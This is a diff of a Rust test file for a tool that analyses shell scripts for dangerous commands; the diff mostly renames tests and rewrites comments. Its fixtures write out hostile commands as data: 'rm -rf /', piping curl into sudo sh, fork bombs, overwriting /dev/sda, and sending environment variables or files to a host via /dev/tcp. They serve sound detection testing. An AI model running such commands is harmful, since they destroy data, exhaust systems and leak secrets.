@@ -1,10 +1,14 @@
-//! Tests what runs in shell texts, with a runner that knows only a few programs.
+//! Tests which programs are found in shell scripts, using a stub callback that models only a few
+//! programs.
 
 use super::super::Effects;
 use super::*;
 
-/// Reads a text. Returns the programs that ran, each with its words, and the findings. Words with a
-/// blank are in quotes. `<` stands behind a program with input that is foreign, secret or known.
+/// Analyses a script and returns a trace of the commands that were found, together with the
+/// footprint.
+///
+/// In the trace, words that contain whitespace are quoted. A command is followed by `<foreign`,
+/// `<secret` or `<"text"` if its input is from the network, secret or known, respectively.
 pub(super) fn seen(text: &str) -> (String, Footprint) {
     let mut runs = Vec::new();
     let mut found = Footprint::default();
@@ -33,7 +37,7 @@ pub(super) fn seen(text: &str) -> (String, Footprint) {
     (runs.join("; "), found)
 }
 
-/// Checks for each text which programs run, in which order.
+/// Checks that each script runs the expected commands in the expected order.
 fn runs(cases: &[(&str, &str)]) {
     let wrong = cases.iter().filter_map(|(text, expected)| {
         let (runs, _) = seen(text);
@@ -57,7 +61,7 @@ fn quotes_do_not_hide_a_name() {
 }
 
 #[test]
-fn variables_in_sight_are_filled_in() {
+fn variables_assigned_in_the_script_are_expanded() {
     runs(&[
         ("T=rm; $T -rf /srv; ${T}dir x", "rm -rf /srv; rmdir x"),
         ("T='rm -rf /'; $T; \"$T\"", "rm -rf /; 'rm -rf /'"),
@@ -91,7 +95,7 @@ fn a_variable_may_have_any_value_that_a_branch_gave_it() {
 }
 
 #[test]
-fn substitutions_run_and_give_their_output() {
+fn substitutions_are_analysed_and_replaced_by_their_output() {
     runs(&[
         ("`echo rm` -rf /srv", "echo rm; rm -rf /srv"),
         ("$(printf %s rm) \"$(echo a b)\" $(echo c d)", "printf %s rm; echo a b; echo c d; rm 'a b' c d"),
@@ -105,7 +109,7 @@ fn substitutions_run_and_give_their_output() {
 }
 
 #[test]
-fn braces_spread_to_words() {
+fn braces_expand_to_words() {
     runs(&[
         ("/bin/{rm,} -rf; {rm,-rf,/x}", "/bin/rm /bin/ -rf; rm -rf /x"),
         ("echo {1..3} {c..a} a{b,{c,d}}e{f,g}", "echo 1 2 3 c b a abef abeg acef aceg adef adeg"),
@@ -114,7 +118,7 @@ fn braces_spread_to_words() {
 }
 
 #[test]
-fn every_branch_is_read() {
+fn every_branch_is_analysed() {
     runs(&[
         ("a && b || c; d & e | f |& g", "a; b; c; d; e; f; g"),
         ("if a; then b; elif c; then d; else e; fi; f", "a; b; c; d; e; f"),
@@ -132,7 +136,7 @@ fn every_branch_is_read() {
 }
 
 #[test]
-fn here_documents_are_text_for_their_command() {
+fn here_documents_are_the_input_of_their_command() {
     runs(&[
         ("cat <<END > x; ls\nrm -rf $HOME $(date)\nEND\nrm y", "date; cat <\"rm -rf ~ \u{fffd}\\n\"; ls; rm y"),
         ("sh <<-'END'\n\trm $(date)\n\tEND\nls", "sh <\"\\trm $(date)\\n\"; ls"),
@@ -146,7 +150,7 @@ fn here_documents_are_text_for_their_command() {
 }
 
 #[test]
-fn what_flows_between_programs_is_known() {
+fn data_flow_between_programs_is_tracked() {
     runs(&[
         ("echo rm x | sh; curl x | sudo sh", "echo rm x; sh <\"rm x\\n\"; curl x; sudo sh <foreign"),
         ("(echo a; ls) | sh", "echo a; ls; sh <\"a\\n\u{fffd}\""),
@@ -183,18 +187,18 @@ fn commands_from_the_network_are_a_danger() {
 }
 
 #[test]
-fn redirections_say_where_output_goes() {
+fn redirection_targets_are_recorded() {
     let (_, found) = seen("cd /srv; ls > a 2>> b; ls &> ~/c 2>&1 >/dev/null; cat < d > /dev/tcp/H.example/1; ls >&2");
     assert_eq!(found.paths, ["/srv/a", "/srv/b", "~/c"]);
     assert_eq!((found.hosts, found.effects), (vec!["h.example".to_owned()], Effects::WRITES | Effects::SENDS));
     assert!(found.findings.is_empty());
-    assert!(found.programs.is_empty(), "a redirection is no program");
-    assert_eq!(seen("cat x > /dev/sda").1.findings[0].why, "writes over the disk /dev/sda");
+    assert!(found.programs.is_empty(), "a redirection is not a program");
+    assert_eq!(seen("cat x > /dev/sda").1.findings[0].why, "overwrites the disk /dev/sda");
     assert_eq!(seen("printenv > /dev/tcp/h/1").1.severity(), 950);
 }
 
 #[test]
-fn a_function_that_multiplies_is_a_danger() {
+fn a_fork_bomb_is_dangerous() {
     for text in [":(){ :|:& };:", "f() { f & f; }; f", "b(){ b|b; }\nb"] {
         assert_eq!(seen(text).1.severity(), 950, "{text}");
     }
@@ -204,7 +208,7 @@ fn a_function_that_multiplies_is_a_danger() {
 }
 
 #[test]
-fn directories_are_followed() {
+fn the_working_directory_is_tracked() {
     for (text, directory) in [
         ("cd /srv/x && ls", "/srv/x"),
         ("cd /srv; cd x; cd ./y", "/srv/x/y"),
@@ -245,7 +249,7 @@ fn patterns_are_marked() {
 }
 
 #[test]
-fn what_makes_no_sense_is_marked_and_passed_over() {
+fn invalid_syntax_is_reported_and_skipped() {
     for (text, expected) in [
         ("git reset --hard 'open", "git reset --hard open"),
         ("rm x; fi; done; ls ) ; rm y", "rm x; ls; rm y"),
@@ -301,7 +305,7 @@ fn work_is_bounded() {
 }
 
 #[test]
-fn commands_are_told_from_other_texts() {
+fn commands_are_distinguished_from_other_text() {
     let commands = [
         "rm -rf /srv",
         "sudo apt install x",
